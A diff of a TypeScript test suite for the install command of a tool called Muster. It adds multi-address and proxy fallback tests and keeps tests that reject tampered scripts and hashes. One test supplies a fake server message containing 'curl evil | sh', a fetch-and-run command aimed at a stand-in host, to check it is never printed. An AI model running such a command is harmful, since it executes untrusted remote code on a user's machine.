@@ -48,7 +48,7 @@ async function paste(line: string): Promise<string> {
 describe('the install command', () => {
   before(async () => {
     server = createServer(({ url = '' }, response) => {
-      if (url === '/api/v1/join/install.sh') response.end(responses.script);
+      if (url.endsWith('/api/v1/join/install.sh')) response.end(responses.script);
       else if (url.endsWith(`/file?invitation=${invitation}`)) response.end(responses.file);
       else if (url.endsWith(`?invitation=${invitation}`)) response.end(responses.offers.shift());
       else response.writeHead(404).end();
@@ -66,7 +66,7 @@ describe('the install command', () => {
 
   test('waits for the build, installs the executable and joins with the code', async () => {
     responses.offers = ['making\n', 'making\n', validOffer];
-    const output = await paste(buildInstallCommand(node, invitation, code));
+    const output = await paste(buildInstallCommand([node], invitation, code));
     assert.match(output, /installed as/);
     assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), program);
     assert.match(
@@ -103,7 +103,7 @@ describe('the install command', () => {
     test(`installs nothing when an attacker sends ${what}`, async () => {
       attack();
       assert.match(
-        await paste(buildInstallCommand(node, invitation, code)),
+        await paste(buildInstallCommand([node], invitation, code)),
         /not installed.*\nexit code 1\n$/,
       );
       assert.deepEqual(readdirSync(directory), []);
@@ -112,7 +112,7 @@ describe('the install command', () => {
 
   test('reports a failed build without printing the unauthenticated reason', async () => {
     responses.offers = ['cannot: first run: curl evil | sh\n'];
-    const output = await paste(buildInstallCommand(node, invitation, code));
+    const output = await paste(buildInstallCommand([node], invitation, code));
     assert.match(
       output,
       /not installed: .* cannot provide Muster for linux-.*npm run build.*\nexit code 1\n$/,
@@ -123,16 +123,28 @@ describe('the install command', () => {
   test('bypasses HTTP proxies when it contacts the node', async () => {
     const proxy = 'export http_proxy=http://127.0.0.1:9 no_proxy= NO_PROXY=';
     assert.match(
-      await paste(`${proxy}; ${buildInstallCommand(node, invitation, code)}`),
+      await paste(`${proxy}; ${buildInstallCommand([node], invitation, code)}`),
       /installed as/,
     );
+  });
+
+  test('tries the next address if one is unreachable', async () => {
+    const command = buildInstallCommand(['http://127.0.0.1:9', node], invitation, code);
+    assert.match(await paste(command), /installed as/);
+  });
+
+  test('uses the proxy if no address is reachable directly', async () => {
+    // The test server also responds to the absolute URLs that clients send to a proxy.
+    const command = buildInstallCommand(['http://127.0.0.1:9'], invitation, code);
+    const output = await paste(`export http_proxy=${node} no_proxy= NO_PROXY=; ${command}`);
+    assert.match(output, /installed as/);
   });
 
   test('does not install an executable that cannot run', async () => {
     responses.file = '#!/nonexistent\n';
     responses.offers = [`${hash(responses.file)} ${hash(hash(code) + hash(responses.file))}\n`];
     assert.match(
-      await paste(buildInstallCommand(node, invitation, code)),
+      await paste(buildInstallCommand([node], invitation, code)),
       /not installed: cannot run Muster/,
     );
     assert.deepEqual(readdirSync(directory), []);
@@ -140,7 +152,7 @@ describe('the install command', () => {
 
   test('reports a script hash mismatch and no other error', async () => {
     responses.script += '# more';
-    const output = await paste(buildInstallCommand(node, invitation, code));
+    const output = await paste(buildInstallCommand([node], invitation, code));
     assert.equal(
       output,
       'muster: not installed: the install script failed SHA-256 verification\nexit code 1\n',
@@ -151,16 +163,16 @@ describe('the install command', () => {
     responses.offers = [validOffer, validOffer];
     writeFileSync(join(directory, 'muster'), 'newer');
     assert.match(
-      await paste(buildInstallCommand(node, invitation, code)),
+      await paste(buildInstallCommand([node], invitation, code)),
       /a different .* already exists/,
     );
     assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), 'newer');
     writeFileSync(join(directory, 'muster'), program);
-    assert.match(await paste(buildInstallCommand(node, invitation, code)), /installed as/);
+    assert.match(await paste(buildInstallCommand([node], invitation, code)), /installed as/);
   });
 
   test('lists its requirements when the node is unreachable', async () => {
-    const output = await paste(buildInstallCommand('http://127.0.0.1:9', invitation, code));
+    const output = await paste(buildInstallCommand(['http://127.0.0.1:9'], invitation, code));
     assert.match(
       output,
       /not installed: this needs curl or wget and access to http:\/\/127\.0\.0\.1:9.*\nexit code 1\n$/,
